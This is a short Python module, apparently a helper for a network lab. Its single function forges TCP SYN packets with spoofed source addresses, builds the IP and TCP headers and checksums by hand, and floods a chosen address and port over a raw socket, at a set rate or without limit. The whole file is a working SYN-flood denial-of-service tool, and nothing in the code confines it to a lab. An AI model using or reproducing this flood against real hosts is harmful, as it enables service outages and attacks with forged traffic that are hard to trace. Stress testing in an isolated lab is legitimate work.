"""Floods of SYNs inside a lab."""

import socket
import struct
import time
from random import Random

from lab import Host


def forge_syns(host: Host, network: str, address: str, port: int, seconds: float, rate: int = 500) -> int:
    """Sends SYNs from the lower half of a /24, where no host responds, and returns their number. A rate of 0 has no limit."""
    random, target = Random(1), socket.inet_aton(address)

    def packet() -> bytes:
        source = socket.inet_aton(f"{network}.{random.randrange(32, 128)}")
        segment = struct.pack("!HHIIBBH", random.randrange(1024, 65536), port, 1, 0, 0x50, 2, 512)
        total = sum(struct.unpack("!14H", source + target + struct.pack("!HH", 6, 20) + segment))
        return struct.pack("!BBHHHBBH4s4s", 0x45, 0, 40, 0, 0, 64, 6, 0, source, target) + segment + struct.pack("!HH", -total % 0xFFFF, 0)

    packets, sent = [packet() for _ in range(int(seconds * rate) or 50_000)], 0
    with host.socket(socket.SOCK_RAW, socket.AF_INET, socket.IPPROTO_RAW) as raw:
        end = time.monotonic() + seconds
        while time.monotonic() < end:
            sent += bool(raw.sendto(packets[sent % len(packets)], (address, 0)))
            if rate:
                time.sleep(1 / rate)
    return sent
